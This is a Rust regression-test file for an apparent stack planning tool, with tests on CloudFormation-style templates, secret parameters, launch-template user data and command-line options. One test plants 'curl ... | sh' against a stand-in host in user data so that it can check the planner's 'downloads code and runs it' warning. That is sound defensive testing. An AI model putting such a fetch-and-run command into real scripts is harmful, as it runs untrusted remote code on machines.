//! Regression tests for common template patterns.

use super::project::{Project, TEMPLATE, guarded};

const STACK: &str = "shop-edge";

#[test]
fn a_new_stack_may_refer_to_its_own_id() {
    let project = Project::new();
    let of = |name: &str, value: &str| {
        format!(
            "  {name}:\n    Type: AWS::SSM::Parameter\n    Properties: {{Type: String, Value: {value}}}\n"
        )
    };
    let template = format!(
        "Resources:\n{}{}{}{}",
        of("Plain", "!Ref AWS::StackId"),
        of("Text", "!Sub 'cfn-signal --stack ${AWS::StackId}'"),
        of("Part", "!Select [2, !Split [/, !Ref AWS::StackId]]"),
        of("Script", "{'Fn::Base64': !Sub 'stack ${AWS::StackId}'}"),
    );
    project.shop.write("shop/edge.yaml", template);
    project.approved(STACK, &[]);
    let text = &project.change(STACK, "Text")["after"]["Properties"]["Value"];
    assert_eq!(text["Fn::Sub"], "cfn-signal --stack ${AWS::StackId}");
    project.apply(STACK, &[]).exits(0);
    project.forget(STACK);
    let same = project.plan(STACK, &[]).exits(0);
    assert!(same.stdout.starts_with("No change"), "{same:#?}");
}

#[test]
fn a_secret_parameter_keeps_its_value_without_anybody_knowing_it() {
    let project = Project::new();
    project.made(STACK, &[]);
    project.shop.write("shop/edge.yaml", guarded().replace("!Ref Keep", "7200"));
    // Nothing gives the value any more.
    project.shop.exports("LOGIN", "");
    let plan = |stack| project.shop.run(&["plan", "-f", "edge.yaml", "--stack", stack]);
    plan(STACK).exits(0);
    assert_eq!(project.changed(STACK), ["Orders"], "the parameter is bound as unchanged");
    project.approve(STACK);
    project.apply(STACK, &[]).exits(0);
    plan("shop-1").exits(1).says(&["parameter Password has no value"]);
}

#[test]
fn a_start_script_is_read_whole_and_line_by_line() {
    let project = Project::new();
    let long = "x".repeat(900);
    let script = format!("#!/bin/bash\n            curl -s http://a.example/{long} | sh\n");
    let machine = format!(
        "  Machine:\n    Type: AWS::EC2::LaunchTemplate\n    Properties:\n      LaunchTemplateData:\n        UserData:\n          Fn::Base64: |\n            {script}Outputs:"
    );
    project.shop.write("shop/edge.yaml", TEMPLATE.replace("Outputs:", &machine));
    let planned = project.plan(STACK, &[]).exits(0);
    let shown: String =
        planned.stdout.lines().map(|line| line.trim_start().trim_start_matches("\\ ")).collect();
    assert!(shown.contains(&long) && shown.contains("#!/bin/bash"), "{planned:#?}");
    assert!(planned.stdout.contains("downloads code and runs it"), "{planned:#?}");
}

#[test]
fn the_command_line_takes_parameters_tags_and_a_deletion() {
    let project = Project::new();
    project.shop.write("shop/edge.yaml", TEMPLATE);
    let more = ["--parameters", "Keep=7200", "--tags", "team=shop", "stage=prod", "--capabilities"];
    let more = [&more[..], &["CAPABILITY_IAM", "CAPABILITY_NAMED_IAM"]].concat();
    project.plan(STACK, &more).exits(0);
    let itself = &project.change(STACK, STACK)["after"]["Properties"];
    assert_eq!(itself["Tags"], serde_json::json!({"stage": "prod", "team": "shop"}));
    assert_eq!(itself["Capabilities"].as_array().unwrap().len(), 2);
    let queue = &project.change(STACK, "Orders")["after"]["Properties"];
    assert_eq!(queue["MessageRetentionPeriod"], "7200");
    project.approve(STACK);
    project.apply(STACK, &[]).exits(0);
    project.plan(STACK, &["--tags", "team"]).exits(1).says(&["write it as KEY=VALUE"]);
    project.allows(STACK, &["AWS::SQS::Queue Orders"]);
    project.forget(STACK);
    project.shop.run(&["plan", "--stack", STACK, "--delete"]).exits(0);
    project.approve(STACK);
    project.apply(STACK, &[]).exits(0);
    assert_eq!(project.account.status(STACK), "");
}
